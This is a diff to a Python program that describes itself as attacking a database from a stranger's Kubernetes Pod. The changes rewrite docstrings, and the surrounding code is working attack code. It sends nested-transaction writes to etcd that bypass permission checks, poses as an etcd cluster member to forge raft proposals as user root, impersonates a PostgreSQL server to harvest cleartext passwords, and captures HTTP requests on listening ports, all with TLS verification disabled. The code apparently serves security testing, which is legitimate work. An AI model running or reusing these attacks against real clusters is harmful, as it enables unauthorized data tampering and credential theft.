@@ -1,5 +1,8 @@
-"""Runs in a Pod of a stranger, and attacks a database. It reads a line of JSON with the name of an attack, its
-arguments, and ``pem``: a certificate with its key, or nothing. It prints what it has achieved."""
+"""Attack a database from the Pod of a stranger.
+
+This program reads a line of JSON. In that line, ``attack`` is the name of a function of this file, and the other keys
+are its arguments. ``pem`` is a certificate with its key, or empty. The program prints what it has achieved.
+"""
 
 from __future__ import annotations
 
@@ -19,6 +22,7 @@ _SSL_REQUEST, _GSS_REQUEST = 80877103, 80877104
 
 
 def make_context(protocol: ssl._SSLMethod, pem: str) -> ssl.SSLContext:
+    """Return a TLS context that verifies no peer, and shows the certificate in ``pem`` if there is one."""
     context = ssl.SSLContext(protocol)
     context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
     if pem:
@@ -30,7 +34,10 @@ def make_context(protocol: ssl._SSLMethod, pem: str) -> ssl.SSLContext:
 
 
 def send(address: str, path: str, pem: str, body: bytes | None = None, **headers: str) -> HTTPResponse:
-    """With TLS, and if the server has none, without."""
+    """Send an HTTP request with TLS, or without TLS if that fails, and return the response.
+
+    The request is a POST if it has a body, and a GET otherwise. Underscores in the names of ``headers`` become hyphens.
+    """
     method, context = "GET" if body is None else "POST", make_context(ssl.PROTOCOL_TLS_CLIENT, pem)
     names = {name.replace("_", "-"): value for name, value in headers.items()}
     with suppress(OSError, HTTPException):
@@ -43,14 +50,17 @@ def send(address: str, path: str, pem: str, body: bytes | None = None, **headers
 
 
 def put_in_nested_transaction(pem: str, host: str, key: str) -> None:
-    """etcd does not check the rights for it."""
+    """Try to write a key to etcd in a nested transaction, and print the HTTP status.
+
+    etcd does not check the permissions for a nested transaction.
+    """
     put = {"request_put": {"key": base64.b64encode(key.encode()).decode(), "value": "eA=="}}
     body = json.dumps({"success": [{"request_txn": {"success": [put]}}]}).encode()
     print(send(f"{host}:2379", "/v3/kv/txn", pem, body).status)
 
 
 def encode(number: int, value: int | bytes) -> bytes:
-    """A field of Protocol Buffers."""
+    """Return the field with this number and value in the wire format of Protocol Buffers."""
 
     def encode_number(rest: int) -> bytes:
         return bytes([rest]) if rest < 128 else bytes([rest & 127 | 128]) + encode_number(rest >> 7)
@@ -61,19 +71,25 @@ def encode(number: int, value: int | bytes) -> bytes:
 
 
 def propose_as_member(pem: str, host: str, key: str) -> None:
-    """In the name of the user root."""
+    """Pose as a member on the peer port of etcd, and propose to write a key in the name of the user root.
+
+    Prints the HTTP status of each attempt.
+    """
     answer = send(f"{host}:2380", "/members", pem)
     cluster, ids = answer.getheader("X-Etcd-Cluster-ID", ""), [each["id"] for each in json.load(answer)]
     header = encode(1, 4711) + encode(2, b"root") + encode(3, 2**30)
     request = encode(100, header) + encode(4, encode(1, key.encode()) + encode(2, b"x"))
     versions = {"X_Server_Version": "3.6.0", "X_Min_Cluster_Version": "3.0.0"}
-    for receiver in ids:  # it does not say which one it is
+    for receiver in ids:  # the server does not say which of the members it is
         message = encode(1, 2) + encode(2, receiver) + encode(3, ids[-1]) + encode(7, encode(4, request))
         print(send(f"{host}:2380", "/raft", pem, message, X_Etcd_Cluster_ID=cluster, **versions).status)
 
 
 def ask_for_password(connection: socket.socket, pem: str) -> bytes:
-    """Ask as PostgreSQL does for the method password, and return the answer."""
+    """Pose as a PostgreSQL that asks a client for its password in clear text, and return the client's answer.
+
+    The client's request for TLS is accepted if ``pem`` has a certificate, and refused otherwise.
+    """
     while (code := struct.unpack("!ii", connection.recv(1000)[:8])[1]) in (_SSL_REQUEST, _GSS_REQUEST):
         has_tls = bool(pem) and code == _SSL_REQUEST
         connection.sendall(b"S" if has_tls else b"N")
@@ -84,7 +100,10 @@ def ask_for_password(connection: socket.socket, pem: str) -> bytes:
 
 
 def read_request(connection: socket.socket, pem: str) -> bytes:
-    """Return the beginning of a request of HTTP. Without a certificate, only one without TLS can be read."""
+    """Return the beginning of the HTTP request on this connection, or no bytes if it has no readable request.
+
+    Without a certificate in ``pem``, only a request without TLS can be read.
+    """
     if pem:
         connection = make_context(ssl.PROTOCOL_TLS_SERVER, pem).wrap_socket(connection, server_side=True)
     request = connection.recv(4000)
@@ -92,7 +111,11 @@ def read_request(connection: socket.socket, pem: str) -> bytes:
 
 
 def pretend_to_be_member(pem: str, ports: list[int]) -> None:
-    """Listen until each port has had three connections. Print a line for each, with what it has revealed."""
+    """Listen on these ports like a member, and print what each connection reveals.
+
+    Each line is a JSON list with the port and the revealed text: a password on port 5432, and an HTTP request on the
+    other ports. Ends when each port has had three connections, or after 120 seconds without a connection.
+    """
     servers = {socket.create_server(("", port)): port for port in ports}
     counts = dict.fromkeys(ports, 0)
     while min(counts.values()) < 3 and (ready := select.select([*servers], [], [], 120)[0]):
